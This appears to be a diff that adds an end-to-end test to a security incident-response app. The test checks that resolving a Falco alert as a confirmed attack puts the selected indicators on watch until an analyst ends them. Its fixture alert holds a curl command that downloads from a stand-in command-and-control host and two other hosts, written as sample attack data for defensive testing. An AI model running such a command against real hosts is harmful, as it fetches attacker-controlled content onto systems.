@@ -457,6 +457,29 @@ test("a Falco incident shows its data gaps and supports indicator search", async
   await dialog().getByText("Couldn't confirm that it has stopped").waitFor();
 });
 
+test("resolving as an attack watches the selected indicators until they are ended", async () => {
+  const command = "curl http://c2.test/a http://mirror.test/b http://10.0.0.5/c";
+  await send(makeAlert("app-7", login("eve", "203.0.113.77"), "Download", command));
+  await openIncidentOn("app-7");
+  await page.getByRole("button", { name: "Resolve…" }).click();
+  await page.getByLabel("Confirmed attack").check();
+  await dialog().getByLabel("mirror.test").uncheck();
+  await dialog().getByText("the address is internal").waitFor();
+  await checkAccessibility(page, "resolve-watch");
+  await clickResolve();
+
+  const watched = () => page.locator(".watches code").allInnerTexts();
+  await expect
+    .poll(watched, { timeout: 20_000 })
+    .toEqual(["eve@203.0.113.77", "c2.test", "203.0.113.77"]);
+
+  await page.goto("/rules");
+  const end = page.getByRole("button", { name: "End the watch for c2.test" });
+  await end.click();
+  await end.waitFor({ state: "detached" });
+  expect(await watched()).toContain("eve@203.0.113.77");
+});
+
 test("no script errors, CSP violations or external requests occurred", () => {
   expect(problems).toEqual([]);
 });
